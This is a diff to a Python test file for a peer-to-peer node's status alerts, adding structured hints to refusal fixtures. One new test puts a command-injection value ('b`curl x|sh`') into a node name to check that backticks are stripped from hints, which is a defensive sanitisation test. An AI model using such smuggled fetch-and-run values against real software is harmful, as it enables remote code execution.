@@ -15,6 +15,7 @@ from torch import nn
 
 import p2pnode
 from p2pnode.cli.node.status_view import doctor_lines
+from p2pnode.errors import with_hints
 from p2pnode.monitoring.dashboard.local_nodes import LocalNodes
 from p2pnode.protocols.api.jobs import Drift
 from p2pnode.protocols.rounds.status import HoldReason
@@ -33,7 +34,14 @@ from tests.support.waiting import wait_for
 
 CAP = {"used": 9, "limit": 10, "state": "free", "until": "midnight"}
 PRIVACY = {"text": "epsilon 3", "epsilon": 3, "epsilon_max": 3, "delta": 1e-5}
-REFUSAL = {"peer_id": "bob", "kind": "handshake", "reason": "another swarm", "seconds_ago": 1}
+REFUSAL = {
+    "peer_id": "b",
+    "name": "bob",
+    "kind": "handshake",
+    "reason": "another swarm",
+    "hints": ["use the same swarm"],
+    "seconds_ago": 1,
+}
 BOB: dict[str, Any] = {"id": "b", "name": "bob"}
 VISITOR = BOB | {"run": "fold-2", "text": "bob is in the run 'fold-2'"}
 REFUSED = BOB | {"difference": "base learning rate is 0.3, but ann has started the run with 0.01"}
@@ -276,7 +284,7 @@ def test_logs_an_alert_when_it_appears_escalates_and_clears(
 def test_banned_node_reports_its_ban_and_how_to_rejoin() -> None:
     (alert,) = status_with(refusals=[REFUSAL | {"kind": "banned"}]).alerts
     assert "this node is banned" in alert.message
-    assert "new data directory" in alert.hints[0]
+    assert alert.hints == tuple(REFUSAL["hints"])
 
 
 @pytest.mark.realtime
@@ -318,3 +326,15 @@ def test_one_alert_of_a_real_node_appears_in_all_five_places(
         [frame] = json.loads(nodes.buffer.read_since(0)[1])["frames"]
         assert frame["alerts"][0].items() >= as_json.items()
     assert times_on_stderr() == 1
+
+
+def test_a_name_cannot_put_a_command_into_a_hint() -> None:
+    [alert] = status_with(refused_members=[REFUSED | {"name": "b`curl x|sh`"}]).alerts
+    assert "curl" in alert.hints[0]
+    assert "`" not in alert.hints[0]
+
+
+def test_an_errors_hints_stay_out_of_an_alerts_line() -> None:
+    failure = with_hints("the disk is full", "free disk space")
+    [alert] = status_with(storage_failures={"state": failure}).alerts
+    assert alert.message.endswith("(the disk is full)")
